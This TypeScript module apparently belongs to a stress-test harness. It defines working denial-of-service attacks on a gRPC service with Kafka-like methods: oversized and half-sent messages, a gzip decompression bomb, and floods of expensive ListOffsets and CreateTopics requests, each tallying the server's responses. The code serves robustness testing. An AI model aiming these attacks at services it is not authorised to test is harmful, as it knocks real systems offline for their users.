import { gzipSync } from "node:zlib";
import { setTimeout as sleep } from "node:timers/promises";
import { type Attack, isOver, leftMs, tally, type Target } from "./attack.ts";
import { listOffsetsRequest, methods } from "./methods.ts";
import { emptyFields, field, integer } from "./protobuf.ts";
import { frame, frameHead, openConnections, type RawCall } from "./raw-client.ts";

// Attacks with gRPC messages that are oversized, incomplete, or expensive for their size.

const mebibyte = 1 << 20;

function emptyNames(name: string, bytes: number, description: string): Attack {
  return {
    name,
    description,
    run: (target) => {
      const paths = [{ path: methods.getMetadata, message: emptyFields(1, bytes / 2) }];
      return callEach(target, paths);
    },
  };
}

export const otherNames: Attack = {
  name: "other-names",
  description: "seven other methods, each called with 1 MiB of empty elements",
  run: (target) => {
    const paths = [
      methods.listOffsets,
      methods.createTopics,
      methods.deleteTopics,
      methods.createPartitions,
      methods.alterConfigs,
      methods.describeConfigs,
      methods.electLeaders,
    ];
    const message = emptyFields(1, mebibyte / 2 - 16);
    return callEach(
      target,
      paths.map((path) => ({ path, message })),
    );
  },
};

/** Makes all calls concurrently, each on its own connection. */
async function callEach(
  target: Target,
  calls: readonly { readonly path: string; readonly message: Buffer }[],
): Promise<string> {
  const connections = await openConnections(target.client, calls.length);
  const outcomes = connections.map(async (connection, index) => {
    const { path, message } = calls[index] as (typeof calls)[number];
    const call = connection.call(path);
    await Promise.race([call.send(message), sleep(leftMs(target))]);
    call.end();
    await Promise.race([call.ended, sleep(leftMs(target))]);
    return `${path.split("/").at(-1)} ${call.status ?? "no response"}`;
  });
  return (await Promise.all(outcomes)).join(", ");
}

export const timestampLookups: Attack = {
  name: "timestamp-lookups",
  description: "9 kB ListOffsets requests with 150 lookups of the largest timestamp",
  values: { count: 24, bytes: 8 * mebibyte },
  run: async (target) => {
    const connections = await openConnections(target.client, 4);
    const partitions = Array.from(
      { length: 150 },
      (_, index) => target.partitions[index % target.partitions.length] ?? 0,
    );
    const message = listOffsetsRequest(target, partitions, -3);
    let requested = 0;
    const pump = async (connection: (typeof connections)[number]): Promise<void> => {
      while (!isOver(target) && !connection.session.destroyed) {
        const call = connection.call(methods.listOffsets);
        requested++;
        await call.send(message);
        call.end();
        await Promise.race([call.ended, sleep(leftMs(target))]);
      }
    };
    await Promise.all(connections.map(pump));
    return `${requested} requests`;
  },
};

export const halfMessages: Attack = {
  name: "half-messages",
  description: "one connection starts 50 messages of 60 MiB and never finishes them",
  run: async (target) => {
    const [connection] = await openConnections(target.client, 1);
    if (connection === undefined) return "refused";
    const chunk = Buffer.alloc(mebibyte);
    const halfSent = async (call: RawCall): Promise<void> => {
      await call.write(frameHead(60 * mebibyte));
      for (let sent = 0; sent < 59 && call.isOpen && !isOver(target); sent++) {
        await Promise.race([call.write(chunk), sleep(leftMs(target))]);
      }
    };
    const calls = Array.from({ length: 50 }, (_, index) =>
      connection.call(index % 2 === 0 ? methods.produce : methods.getMetadata),
    );
    await Promise.all(calls.map(halfSent));
    await sleep(leftMs(target));
    return tally(calls.map(({ status }) => status));
  },
};

export const gzipRequests: Attack = {
  name: "gzip",
  description: "40 requests of 64 kB that decompress to 64 MiB",
  run: async (target) => {
    const [connection] = await openConnections(target.client, 1);
    if (connection === undefined) return "refused";
    const message = frame(gzipSync(Buffer.alloc(64 * mebibyte - 1)), true);
    const calls = Array.from({ length: 40 }, () =>
      connection.call(methods.getMetadata, { headers: { "grpc-encoding": "gzip" } }),
    );
    for (const call of calls) {
      await call.write(message);
      call.end();
    }
    await Promise.race([Promise.all(calls.map(({ ended }) => ended)), sleep(leftMs(target))]);
    return tally(calls.map(({ status }) => status));
  },
};

export const largeRequests: Attack = {
  name: "large-requests",
  description: "ten ListOffsets and validate-only CreateTopics requests for 10,000 partitions",
  run: (target) => {
    const partitions = Array.from({ length: 10_000 }, (_, index) => index);
    const offsets = listOffsetsRequest(target, partitions, -1);
    const topic = Buffer.concat([field(1, "large"), integer(2, 10_000), integer(3, 3)]);
    const topics = Buffer.concat([field(1, topic), integer(2, 1)]);
    const calls = Array.from({ length: 10 }, (_, index) =>
      index % 2 === 0
        ? { path: methods.listOffsets, message: offsets }
        : { path: methods.createTopics, message: topics },
    );
    return callEach(target, calls);
  },
};

export const messageAttacks: readonly Attack[] = [
  emptyNames("names-60", 60 * mebibyte, "GetMetadata with 60 MiB of empty names"),
  emptyNames("names-1", mebibyte - 16, "GetMetadata with 1 MiB of empty names"),
  otherNames,
  timestampLookups,
  halfMessages,
  gzipRequests,
  largeRequests,
];
